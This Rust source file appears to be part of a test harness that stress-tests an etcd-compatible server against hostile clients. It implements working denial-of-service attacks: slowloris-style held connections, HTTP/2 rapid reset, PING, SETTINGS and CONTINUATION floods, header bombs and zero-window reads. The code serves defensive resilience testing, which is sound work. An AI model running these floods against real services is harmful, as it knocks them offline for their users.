//! The attacks of hostile clients.

use std::net::SocketAddr;
use std::sync::Arc;
use std::sync::atomic::{AtomicU64, Ordering};
use std::time::Duration;

use bytes::Bytes;
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::{TcpSocket, TcpStream};
use tokio::time::Instant;

use super::frames::{
    CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, RST, SETTINGS, frame, header_bomb,
    headers, preface,
};
use mainstay_proto::etcdserverpb as pb;

/// Kind of attack.
#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub(crate) enum Attack {
    Nothing,
    IdleTcp,
    HalfHandshakes,
    Handshakes,
    SlowHeaders,
    SlowBodies,
    HalfMessages,
    EmptyStreams,
    RapidReset,
    PingFlood,
    SettingsFlood,
    ContinuationFlood,
    HeaderBombs,
    UnreadRanges,
    ZeroWindow,
    UnreadWatches,
}

use Attack::{
    ContinuationFlood, EmptyStreams, HalfHandshakes, HalfMessages, Handshakes, HeaderBombs,
    IdleTcp, Nothing, PingFlood, RapidReset, SettingsFlood, SlowBodies, SlowHeaders, UnreadRanges,
    UnreadWatches, ZeroWindow,
};

/// All attacks, with their names and descriptions.
pub(crate) const ALL: [(Attack, &str, &str); 16] = [
    (Nothing, "nothing", "nobody attacks"),
    (IdleTcp, "idle-tcp", "10,000 connections that say nothing"),
    (HalfHandshakes, "half-handshakes", "5,000 TLS handshakes that stop after the first message"),
    (Handshakes, "handshakes", "1,000 TLS handshakes per second, given up after the first message"),
    (SlowHeaders, "slow-headers", "2,000 HTTP/1 requests that end within 4 KiB of headers"),
    (SlowBodies, "slow-bodies", "500 bodies of JSON that end after 1 MiB of 2"),
    (HalfMessages, "half-messages", "1,000 connections with 60 KiB of a message of 2 MB"),
    (EmptyStreams, "empty-streams", "100 connections with 1,000 calls each without a message"),
    (RapidReset, "rapid-reset", "calls that are reset at once, as fast as they go"),
    (PingFlood, "ping-flood", "PING frames as fast as they go"),
    (SettingsFlood, "settings-flood", "SETTINGS frames as fast as they go"),
    (ContinuationFlood, "continuation-flood", "headers without end, as fast as they go"),
    (HeaderBombs, "header-bombs", "100 connections, 100 calls each whose headers unpack to 4 MB"),
    (UnreadRanges, "unread-ranges", "10 clients ask for 100 MB each and read nothing"),
    (ZeroWindow, "zero-window", "10 clients ask for 100 MB each and open no window"),
    (UnreadWatches, "unread-watches", "10,000 watches of the healthy client's key, never read"),
];

impl Attack {
    /// Returns whether the attack uses TLS.
    pub(crate) fn tls(self) -> bool {
        matches!(self, HalfHandshakes | Handshakes)
    }

    /// Returns whether the attack needs no permission.
    pub(crate) fn anonymous(self) -> bool {
        !matches!(self, UnreadRanges | ZeroWindow | UnreadWatches)
    }
}

/// Counters of an attack.
#[derive(Default)]
pub(crate) struct Outcome {
    /// Number of connections made.
    pub(crate) connected: AtomicU64,
    /// Number of connections that the server closed.
    pub(crate) closed: AtomicU64,
}

/// Settings of one attack.
pub(crate) struct Plan {
    pub(crate) attack: Attack,
    pub(crate) address: SocketAddr,
    pub(crate) until: Instant,
    /// First message of a TLS handshake.
    pub(crate) hello: Vec<u8>,
    /// Key that the healthy client writes.
    pub(crate) key: &'static str,
    pub(crate) outcome: Arc<Outcome>,
}

/// Send buffer of an attacker's socket, which fills while the server does not read.
const SEND_BUFFER_BYTES: u32 = 32 << 10;
const WATCH: &str = "/etcdserverpb.Watch/Watch";
const RANGE: &str = "/etcdserverpb.KV/Range";
/// Largest window of a stream, for clients that request as much data as possible.
const WINDOW_MAX: u32 = 0x7fff_ffff;

impl Plan {
    /// Runs the attack until its end.
    pub(crate) async fn run(self) {
        let plan = Arc::new(self);
        match plan.attack {
            Nothing => tokio::time::sleep_until(plan.until).await,
            IdleTcp => plan.hold_connections(10_000, |_| Vec::new()).await,
            HalfHandshakes => {
                plan.clone().hold_connections(5_000, move |plan| plan.hello.clone()).await
            }
            Handshakes => plan.handshakes(1_000).await,
            SlowHeaders => plan.hold_connections(2_000, |_| slow_headers()).await,
            SlowBodies => plan.hold_connections(500, |_| slow_body()).await,
            HalfMessages => plan.hold_connections(1_000, |_| half_message()).await,
            EmptyStreams => plan.hold_connections(100, |_| empty_streams(1_000)).await,
            RapidReset => plan.flood(resets).await,
            PingFlood => plan.flood(repeat_text(frame(PING, 0, 0, &[7; 8]).repeat(1_000))).await,
            SettingsFlood => {
                plan.flood(repeat_text(frame(SETTINGS, 0, 0, &[]).repeat(1_000))).await
            }
            ContinuationFlood => plan.flood(continuations()).await,
            HeaderBombs => plan.hold_connections(100, |_| header_bombs(100)).await,
            UnreadRanges => plan.send_without_reading(10, range(WINDOW_MAX)).await,
            ZeroWindow => plan.send_without_reading(10, range(0)).await,
            UnreadWatches => plan.send_without_reading(10, watches(plan.key, 1_000)).await,
        }
    }

    /// Opens a connection with a small send buffer. Filling a large buffer for each connection
    /// would take CPU time from the server.
    async fn connect(&self) -> Option<TcpStream> {
        let socket = TcpSocket::new_v4().ok()?;
        socket.set_send_buffer_size(SEND_BUFFER_BYTES).ok()?;
        let socket = socket.connect(self.address).await.ok()?;
        self.outcome.connected.fetch_add(1, Ordering::Relaxed);
        Some(socket)
    }

    fn is_over(&self) -> bool {
        Instant::now() >= self.until
    }

    /// Holds `count` connections that send one text and then stay silent.
    async fn hold_connections(self: &Arc<Self>, count: usize, payload: fn(&Plan) -> Vec<u8>) {
        let mut held = tokio::task::JoinSet::new();
        let text: Arc<[u8]> = payload(self).into();
        for n in 0..count {
            if self.is_over() {
                break;
            }
            let plan = Arc::clone(self);
            let text = Arc::clone(&text);
            held.spawn(async move {
                let Some(mut socket) = plan.connect().await else { return };
                let mut buffer = [0; 4096];
                let exchange = async {
                    let _ = socket.write_all(&text).await;
                    while socket.read(&mut buffer).await.is_ok_and(|count| count > 0) {}
                };
                if tokio::time::timeout_at(plan.until, exchange).await.is_ok() {
                    plan.outcome.closed.fetch_add(1, Ordering::Relaxed);
                }
            });
            // The kernel's queue of new connections is short.
            if n % 100 == 99 {
                tokio::time::sleep(Duration::from_millis(5)).await;
            }
        }
        while held.join_next().await.is_some() {}
    }

    /// Sends data on two connections as fast as the server reads, and reconnects when it closes
    /// them.
    async fn flood(self: &Arc<Self>, payload: impl Fn(u32) -> Bytes) {
        let one = || async {
            while !self.is_over() {
                if let Some(socket) = self.connect().await {
                    let exchange = send_repeatedly(socket, &payload);
                    if tokio::time::timeout_at(self.until, exchange).await.is_ok() {
                        self.outcome.closed.fetch_add(1, Ordering::Relaxed);
                    }
                }
                tokio::time::sleep(Duration::from_millis(1)).await;
            }
        };
        tokio::join!(one(), one());
    }

    async fn handshakes(self: &Arc<Self>, per_second: u64) {
        let mut tasks = tokio::task::JoinSet::new();
        let mut tick = tokio::time::interval(Duration::from_micros(1_000_000 / per_second));
        while !self.is_over() {
            tick.tick().await;
            let plan = Arc::clone(self);
            tasks.spawn(async move {
                let Some(mut socket) = plan.connect().await else { return };
                let mut buffer = [0; 4096];
                let _ = socket.write_all(&plan.hello).await;
                // The server has signed its handshake when the reply arrives.
                let _ = tokio::time::timeout_at(plan.until, socket.read(&mut buffer)).await;
            });
            while tasks.try_join_next().is_some() {}
        }
    }

    /// Sends one text on each of `count` connections, and reads no replies.
    async fn send_without_reading(self: &Arc<Self>, count: usize, text: Vec<u8>) {
        let mut held = Vec::new();
        for _ in 0..count {
            if let Some(mut socket) = self.connect().await {
                let _ = tokio::time::timeout_at(self.until, socket.write_all(&text)).await;
                held.push(socket);
            }
        }
        tokio::time::sleep_until(self.until).await;
    }
}

async fn send_repeatedly(socket: TcpStream, payload: &impl Fn(u32) -> Bytes) {
    let (mut from, mut to) = socket.into_split();
    let receive = async {
        let mut buffer = [0; 65_536];
        while from.read(&mut buffer).await.is_ok_and(|count| count > 0) {}
    };
    let send = async {
        if to.write_all(&preface(WINDOW_MAX)).await.is_err() {
            return;
        }
        for turn in 0.. {
            if to.write_all(&payload(turn)).await.is_err() {
                return;
            }
        }
    };
    tokio::select! {
        () = receive => {}
        () = send => {}
    }
}

fn slow_headers() -> Vec<u8> {
    let mut text = b"GET /health HTTP/1.1\r\nhost: bench\r\nx-long: ".to_vec();
    text.resize(4_096, b'a');
    text
}

fn slow_body() -> Vec<u8> {
    let head =
        "POST /v3/kv/range HTTP/1.1\r\nhost: bench\r\ncontent-length: 2000000\r\n\r\n{\"key\":\"";
    let mut text = head.as_bytes().to_vec();
    text.resize(1 << 20, b'a');
    text
}

fn half_message() -> Vec<u8> {
    let mut text = preface(WINDOW_MAX);
    text.extend(frame(HEADERS, END_HEADERS, 1, &headers("/etcdserverpb.KV/Put")));
    let mut message = vec![0, 0, 0x1e, 0x84, 0x80];
    message.resize(15_000, 1);
    text.extend(frame(DATA, 0, 1, &message));
    for _ in 0..3 {
        text.extend(frame(DATA, 0, 1, &vec![1; 15_000]));
    }
    text
}

/// Returns the stream id of a connection's `n`th call.
fn stream(n: u32) -> u32 {
    2 * n + 1
}

fn empty_streams(count: u32) -> Vec<u8> {
    let mut text = preface(WINDOW_MAX);
    for n in 0..count {
        text.extend(frame(HEADERS, END_HEADERS, stream(n), &headers(WATCH)));
    }
    text
}

fn resets(turn: u32) -> Bytes {
    let mut text = Vec::new();
    let block = headers(RANGE);
    for n in 0..100 {
        let stream = stream(turn * 100 + n) & 0x7fff_ffff;
        text.extend(frame(HEADERS, END_HEADERS, stream, &block));
        text.extend(frame(RST, 0, stream, &[0, 0, 0, 8]));
    }
    text.into()
}

/// Returns a generator that repeats one text.
fn repeat_text(text: Vec<u8>) -> impl Fn(u32) -> Bytes {
    let text = Bytes::from(text);
    move |_| text.clone()
}

fn continuations() -> impl Fn(u32) -> Bytes {
    let mut block = Vec::new();
    while block.len() < 16_000 {
        block.extend([0, 1, b'x', 100]);
        block.extend([b'v'; 100]);
    }
    let first = Bytes::from(frame(HEADERS, 0, 1, &headers(RANGE)));
    let more = Bytes::from(frame(CONTINUATION, 0, 1, &block));
    move |turn| if turn == 0 { first.clone() } else { more.clone() }
}

fn header_bombs(count: u32) -> Vec<u8> {
    let mut text = preface(WINDOW_MAX);
    for n in 0..count {
        text.extend(frame(HEADERS, END_HEADERS, stream(n), &header_bomb(WATCH, n == 0)));
    }
    text
}

fn grpc(message: &impl prost::Message) -> Vec<u8> {
    let body = message.encode_to_vec();
    let mut framed = vec![0];
    framed.extend(u32::try_from(body.len()).unwrap_or(0).to_be_bytes());
    framed.extend(body);
    framed
}

/// Returns a request for all keys.
fn range(window: u32) -> Vec<u8> {
    let all = pb::RangeRequest {
        key: "bulk".into(),
        range_end: "bull".into(),
        serializable: true,
        ..Default::default()
    };
    let mut text = preface(window);
    text.extend(frame(HEADERS, END_HEADERS, 1, &headers(RANGE)));
    text.extend(frame(DATA, END_STREAM, 1, &grpc(&all)));
    text
}

fn watches(key: &'static str, count: u32) -> Vec<u8> {
    let create = pb::WatchCreateRequest { key: key.into(), prev_kv: true, ..Default::default() };
    let union = Some(pb::watch_request::RequestUnion::CreateRequest(create));
    let request = grpc(&pb::WatchRequest { request_union: union });
    let mut text = preface(65_535);
    for n in 0..count {
        text.extend(frame(HEADERS, END_HEADERS, stream(n), &headers(WATCH)));
        text.extend(frame(DATA, 0, stream(n), &request));
    }
    text
}
